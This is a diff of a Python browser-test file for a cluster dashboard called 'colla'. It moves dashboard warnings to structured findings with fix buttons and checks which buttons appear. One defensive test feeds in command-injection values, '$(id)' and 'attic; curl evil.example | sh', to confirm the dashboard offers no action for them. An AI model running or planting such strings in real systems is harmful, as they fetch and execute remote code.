@@ -14,9 +14,10 @@ import tarfile
 import time
 from collections.abc import AsyncIterator, Callable
 from pathlib import Path
-from typing import Any
+from typing import Any, get_args
 from urllib.parse import urlsplit
 
+import msgspec
 import psutil
 import pytest
 import pytest_asyncio
@@ -30,7 +31,6 @@ from dashboard_group import (
     make_site,
     sign_guestbook,
 )
-from dashboard_warnings import EXAMPLES, find_example
 from msgspec.structs import replace
 from playwright.async_api import Locator, Route
 from real_nodes import deploy, everything, fetch_front_page, get_replica_locations
@@ -38,9 +38,12 @@ from waiting import eventually
 
 from colla.api.backups import BackupListRequest, BackupRepository
 from colla.api.domains import DomainAddRequest
+from colla.api.upgrades import UpgradeStatus
 from colla.client.client import Client
+from colla.model.findings import Finding, Fix, FixAction
 from colla.model.service import VolumeSpec
-from colla.model.volume import nearly_full_warning
+from colla.node.ingress.token_lookup import SHARED_ORIGIN_WARNING
+from colla.node.install.upgrades.report import check_upgrade
 
 pytestmark = [
     pytest.mark.cluster,
@@ -109,17 +112,21 @@ async def alter_responses(
 
 
 @contextlib.asynccontextmanager
-async def show_warnings(club: DashboardGroup, *texts: str, at: str = "attic") -> AsyncIterator[None]:
-    """Open the Overview with these warnings. Their buttons act on the real group.
-
-    Take a node's warning from `find_example`, whose text `test_dashboard_warnings.py` compares with the code.
-    """
+async def show_warnings(club: DashboardGroup, *findings: Finding, at: str = "attic") -> AsyncIterator[None]:
+    """Open the Overview with these findings. Their buttons act on the real group."""
     await club.visit("", at)
-    async with alter_responses(club, {"status": lambda status: status | {"warnings": texts}}):
-        await find_warning(club, texts[0].replace("`", "")).wait_for()
+    shown = {"findings": msgspec.to_builtins(findings)}
+    async with alter_responses(club, {"status": lambda status: status | shown}):
+        await find_warning(club, findings[0].text.replace("`", "")).wait_for()
         for summary in await club.tab.locator(".more-warnings summary").all():
             await summary.click()
         yield
+
+
+def offer(*fixes: Fix, code: str = "sample") -> Finding:
+    """Return a finding with these fixes. Its text only serves to find it on the page."""
+    names = (f"{fix.action} for {fix.service or fix.node or 'this node'}" for fix in fixes)
+    return Finding("warning", code, f"Try {' or '.join(names)}.", fixes=fixes)
 
 
 def find_warning(club: DashboardGroup, text: str) -> Locator:
@@ -390,7 +397,8 @@ async def test_a_volume_is_backed_up_restored_and_rolled_back(club: DashboardGro
     await wait_for_program(club, lambda it: it["entries"] == ["Monday", "Tuesday"], "old-diary")
     await attic.ask(lambda client: client.remove_service("old-diary", purge=True))
 
-    failed = {"backup-schedules": lambda found: [one | {"warning": "Its backup failed."} for one in found]}
+    findings = msgspec.to_builtins([offer(Fix("show_backups", "diary"))])
+    failed = {"backup-schedules": lambda found: [one | {"findings": findings} for one in found]}
     async with alter_responses(club, failed):
         await club.button("Try again now").click()
         await find_warning(club, "Backed up ").wait_for()
@@ -406,7 +414,7 @@ async def test_a_volume_is_backed_up_restored_and_rolled_back(club: DashboardGro
     await club.fill({"Repository": repository.address, "Recovery key": repository.recovery_key})
     await club.button("Turn on backups").click()
     await wait_for_api(club, schedules, lambda found: any(one.interval_s for one in found))
-    async with show_warnings(club, find_example("Its backups have stopped", wiki="diary")):
+    async with show_warnings(club, offer(Fix("disable_backups", "diary"))):
         await club.confirm("Turn off its backups")
         await wait_for_api(club, schedules, lambda found: not any(one.interval_s for one in found))
 
@@ -437,10 +445,7 @@ async def test_a_full_volume_is_enlarged(club: DashboardGroup, tmp_path: Path) -
     await wait_for_api(
         club, lambda client: client.get_service("album"), lambda one: one.specification.volume.replicas == 2
     )
-    # A replica does not know the name of its service, so its warnings have a placeholder.
-    async with show_warnings(club, f"album: {nearly_full_warning(0.9)}."):
-        await club.button("Double its size").wait_for()
-    async with show_warnings(club, find_example("NEW_NAME", wiki="album")):
+    async with show_warnings(club, offer(Fix("rename_service", "album"))):
         await club.fill({"New name of album": "pictures"})
         await club.button("Rename").click()
         await wait_for_api(
@@ -500,7 +505,9 @@ async def test_warnings_about_a_volume_have_buttons_that_fix_them(
             lambda one: one.specification.volume.replicas == count,
         )
 
-    async with show_warnings(club, *map(find_example, ("latest snapshot", "exceeds", "volume scale"))):
+    over_limit = offer(Fix("resize_volume", "wiki"), Fix("discard_writes", "wiki"))
+    others = offer(Fix("take_snapshot", "wiki"), Fix("scale_volume", "wiki", value="3"))
+    async with show_warnings(club, over_limit, others):
         await club.confirm("Take a snapshot")
         await wait_for_api(
             club,
@@ -519,9 +526,30 @@ async def test_warnings_about_a_volume_have_buttons_that_fix_them(
         await club.wait_for_text(f"Desired volume replicas: {count}")
 
     # ben may not change anna's service, so his button asks her.
-    async with show_warnings(club, find_example("exceeds"), at="cellar"):
-        await ask_member(club, find_warning(club, "exceeds"), "attic", "wiki: The volume exceeds its limit")
+    async with show_warnings(club, over_limit, at="cellar"):
+        await ask_member(club, find_warning(club, over_limit.text), "attic", over_limit.text)
     await attic.ask(lambda client: client.remove_service("wiki", purge=True))
+
+
+async def test_a_service_whose_standbys_are_paused_is_shown_as_unavailable(
+    club: DashboardGroup, tmp_path: Path
+) -> None:
+    attic, standbys = club.nodes["attic"], (club.nodes["attic"], club.nodes["kitchen-pi"])
+    volume = VolumeSpec(replicas=3, consistency="consistent")
+    await deploy_guestbook(club, tmp_path / "first", "first", "notes", volume=volume)
+    await wait_for_api(club, lambda client: client.get_volume("notes"), lambda one: one.min_replicas == 2)
+    for node in standbys:
+        await node.ask(lambda client: client.contribute(replace(everything(), paused=True)))
+    await wait_for_api(club, lambda client: client.get_volume("notes"), lambda one: one.error)
+    assert (await attic.ask(lambda client: client.get_service("notes"))).locations, "its program still runs"
+    await club.visit("")
+    await club.tab.locator("h1", has_text="notes is unavailable.").wait_for()
+    await club.tab.locator(".warning.bad", has_text="notes:").get_by_text("Show nodes").wait_for()
+    await club.check_accessibility("unavailable")
+    for node in standbys:
+        await node.ask(lambda client: client.contribute(everything()))
+    await club.tab.locator("h1", has_text="All services are running.").wait_for()
+    await attic.ask(lambda client: client.remove_service("notes", purge=True))
 
 
 async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup, tmp_path: Path) -> None:
@@ -578,7 +606,7 @@ async def test_domains_and_addresses_are_added_and_removed(club: DashboardGroup,
     )
     await club.confirm("Allow the name")
     await wait_for_api(club, domains, lambda found: found[0].hosts == {"shop.club.example": "shop"})
-    claim = find_example("service release wiki a.example", wiki="shop", a="shop.club")
+    claim = offer(Fix("release_host", "shop", value="shop.club.example"))
     async with show_warnings(club, claim):
         await club.confirm("Give up the name")
         await wait_for_api(
@@ -764,43 +792,35 @@ async def test_a_warning_cannot_smuggle_a_command(club: DashboardGroup) -> None:
         "Files written to /`colla node contribute --https $(id)` on cellar are not saved.",
         "This node no longer belongs to the group. Run `colla group leave --force`.",
     )
-    async with show_warnings(club, *hostile):
-        for text in hostile:
-            buttons = find_warning(club, text.replace("`", "")).locator("button")
-            assert await buttons.all_inner_texts() == ["Dismiss"], text
+    findings = [Finding("warning", "sample", text) for text in hostile]
+    findings.append(offer(Fix("archive_node"), Fix("run_doctor", node="attic; curl evil.example | sh")))
+    async with show_warnings(club, *findings):
+        for one in findings:
+            buttons = find_warning(club, one.text.replace("`", "")).locator("button")
+            assert await buttons.all_inner_texts() == ["Dismiss"], one
 
 
 async def test_warnings_about_nodes_have_buttons_that_fix_them(club: DashboardGroup) -> None:
     tab, attic = club.tab, club.nodes["attic"]
-    repaired = find_example("/data/founding")
-    samples = {
-        find_example("no link", shed="kitchen-pi"): "Allow forwarding",
-        find_example("no link", cellar="attic", shed="cellar"): "Ask cleo",
-        find_example("The clock of cellar"): "Ask ben",
-        find_example("This node's clock"): "Show the command for attic",
-        find_example("The key of cellar"): "Show nodes",
-        find_example("The node is read-only"): "Show disk usage",
-        find_example("colla object put"): "Upload it again",
-        find_example("Ask ben to run"): "Ask ben",
-        find_example("Its backup has a problem", wiki="books"): "Open backups",
-        "No node can send now. Run `colla node contribute --egress` on attic.": "Allow Internet access",
-        repaired: "Dismiss",
+    repaired = offer(Fix("run_doctor"), code="founding_file_repaired")
+    clock = offer(Fix("correct_clock"))
+    remote = {
+        "kitchen-pi": offer(Fix("allow_forwarding", node="kitchen-pi")),
+        "cellar": offer(Fix("set_address", node="cellar")),
     }
-    async with show_warnings(club, *samples):
-        for text, label in samples.items():
-            buttons = find_warning(club, text.replace("`", "")).locator("button, a")
-            found = await buttons.all_inner_texts()
-            assert label in found and ("Dismiss" in found) == (text == repaired), text
-        await find_warning(club, "9 minutes behind").get_by_text("Show the command for attic").click()
+    consents = offer(Fix("allow_forwarding"), Fix("allow_egress", node="attic"))
+    async with show_warnings(club, repaired, clock, consents, *remote.values()):
+        assert await club.button("Dismiss").count() == 1
+        await find_warning(club, clock.text).get_by_text("Show the command for attic").click()
         await tab.locator("code", has_text="timedatectl").wait_for()
-        for text, at in (("link between attic and cellar", "kitchen-pi"), ("The clock of cellar", "cellar")):
-            await ask_member(club, find_warning(club, text), at, text)
+        for at, option in (("kitchen-pi", "--forwarding"), ("cellar", "--address ADDRESS")):
+            await ask_member(club, find_warning(club, remote[at].text), at, f"contribute {option}” on {at}.")
         await club.confirm("Allow forwarding")
         await wait_for_api(club, Client.get_node, lambda node: node.contribution.forwarding is True)
         await club.confirm("Allow Internet access")
         await wait_for_api(club, Client.get_node, lambda node: node.contribution.egress is True)
-        await find_warning(club, repaired).get_by_text("Dismiss").click()
-        await find_warning(club, repaired).wait_for(state="detached")
+        await find_warning(club, repaired.text).get_by_text("Dismiss").click()
+        await find_warning(club, repaired.text).wait_for(state="detached")
     await attic.ask(lambda client: client.contribute(replace(everything(), forwarding=False, egress=False)))
 
     def age_cellar(status: Any) -> Any:
@@ -820,7 +840,9 @@ async def test_warnings_about_the_lan_gateway_and_tokens_have_buttons(club: Dash
     with socket.create_server(("127.0.0.1", 0)) as first, socket.create_server(("127.0.0.1", 0)) as second:
         old, new = first.getsockname()[1], second.getsockname()[1]
     await attic.ask(lambda client: client.contribute(replace(everything(), gateway=f"127.0.0.1:{old}")))
-    async with show_warnings(club, *map(find_example, ("The LAN gateway", "another OS user", "serve HTTPS"))):
+    async with show_warnings(
+        club, offer(Fix("change_gateway_port"), Fix("restart_node"), Fix("show_domains"))
+    ):
         await club.button("Show the command for attic").click()
         await tab.locator("code", has_text="colla up --detach").wait_for()
         await club.check_accessibility("node-warnings")
@@ -830,7 +852,7 @@ async def test_warnings_about_the_lan_gateway_and_tokens_have_buttons(club: Dash
         socket.create_connection(("127.0.0.1", new)).close()
 
     def warn(response: Any) -> Any:
-        links = [{"warning": find_example("opens nothing else")}]
+        links = [{"findings": msgspec.to_builtins([SHARED_ORIGIN_WARNING])}]
         return response | {"links": links} if isinstance(response, dict) else response
 
     async with alter_responses(club, {"tokens": warn}):
@@ -846,12 +868,12 @@ async def test_warnings_about_the_lan_gateway_and_tokens_have_buttons(club: Dash
 
 
 async def test_the_overview_shows_the_buttons_of_every_kind_of_warning(club: DashboardGroup) -> None:
-    """`test_dashboard_warnings.py` checks which buttons those are. Here, a browser draws them."""
-    async with show_warnings(club, *EXAMPLES):
-        assert await club.tab.locator(".warning").count() >= len(EXAMPLES)
+    """`test_dashboard_findings.py` checks which buttons those are. Here, a browser draws them."""
+    findings = [offer(Fix(action, GUESTBOOK)) for action in get_args(FixAction)]
+    async with show_warnings(club, *findings):
+        assert await club.tab.locator(".warning").count() >= len(findings)
         assert await club.tab.locator(".warning:not(:has(button, a))").count() == 0
-    # Here, the examples are about a real service, and each link must open the view or tab that it names.
-    async with show_warnings(club, *(one.replace("wiki", GUESTBOOK) for one in EXAMPLES)):
+        # Each link must open the view or tab that it names.
         links = await club.tab.locator(".warning a").evaluate_all("all => all.map(one => one.hash)")
     assert len(set(links)) >= 10
     # The guestbook has no volume, and therefore no Backups tab.
@@ -859,9 +881,10 @@ async def test_the_overview_shows_the_buttons_of_every_kind_of_warning(club: Das
         await club.tab.evaluate("hash => { location.hash = hash }", link)
         await club.tab.locator(f"a[aria-current][href='{link}']").first.wait_for()
     await club.visit("")
-    stalled = {"phase": "downloading", "is_stalled": True, "text": find_example("cannot install colla")}
-    async with alter_responses(club, {"status": lambda one: one | {"upgrade": one["upgrade"] | stalled}}):
-        await find_warning(club, stalled["text"]).get_by_text("Show the command for attic").click()
+    stalled = UpgradeStatus("1.0", "ask", "downloading", "The download has failed.", is_stalled=True)
+    shown = msgspec.to_builtins({"upgrade": stalled, "findings": check_upgrade(stalled)})
+    async with alter_responses(club, {"status": lambda status: status | shown}):
+        await find_warning(club, stalled.text).get_by_text("Show the command for attic").click()
         await club.tab.locator("code", has_text="colla doctor").wait_for()
 
 
@@ -879,29 +902,28 @@ async def test_every_warning_has_a_button(club: DashboardGroup) -> None:
     await club.check_accessibility("warnings")
 
     samples = {
-        find_example("is waiting for secrets", wiki="books"): "Set secrets",
-        find_example("colla backup run", wiki="books"): "Open backups",
-        find_example("concurrent changes", wiki="books"): "Review versions",
-        find_example("cellar runs an older version"): "Ask ben",
-        find_example("The disk of cellar"): "Ask ben",
-        find_example("cellar runs a newer version"): "Show the command for attic",
-        "Run `colla restart books`.": "Restart",
-        # Only the checks of a domain, or another version of colla, write such text.
-        "A clock is wrong. Run `colla doctor` on kitchen-pi.": "Ask cleo",
-        "Run `colla node contribute --https` on attic.": "Allow HTTPS",
-        "books has a problem that this dashboard has never heard of.": "Open books",
-        "So has the group.": "Show nodes",
+        offer(Fix("set_secrets", "books")): "Set secrets",
+        offer(Fix("run_backup", "books")): "Open backups",
+        offer(Fix("show_versions", "books")): "Review versions",
+        offer(Fix("upgrade_node", node="cellar")): "Ask ben",
+        offer(Fix("show_disk_usage", node="cellar")): "Ask ben",
+        offer(Fix("upgrade_node")): "Show the command for attic",
+        offer(Fix("discard_writes", "books")): "Discard unsaved writes",
+        offer(Fix("run_doctor", node="kitchen-pi")): "Ask cleo",
+        offer(Fix("allow_https", node="attic")): "Allow HTTPS",
+        Finding("warning", "sample", "books has a problem without a fix.", service="books"): "Open books",
+        Finding("warning", "sample", "So has the group."): "Show nodes",
     }
     before = await get_replica_locations(attic, "books")
     async with show_warnings(club, *samples):
-        for text, label in samples.items():
-            await find_warning(club, text.replace("`", "")).get_by_text(label, exact=True).wait_for()
+        for finding, label in samples.items():
+            await find_warning(club, finding.text).get_by_text(label, exact=True).wait_for()
         await club.button("Show the command for attic").click()
         await tab.locator("code", has_text="colla upgrade").wait_for()
         await club.confirm("Allow HTTPS")  # No port opens, because the group has no domain.
         await wait_for_api(club, Client.get_node, lambda node: node.contribution.https is True)
         await attic.ask(lambda client: client.contribute(replace(everything(), https=False)))
-        await club.confirm("Restart")
+        await club.confirm("Discard unsaved writes")
 
     async def has_restarted() -> bool:
         now = await get_replica_locations(attic, "books")
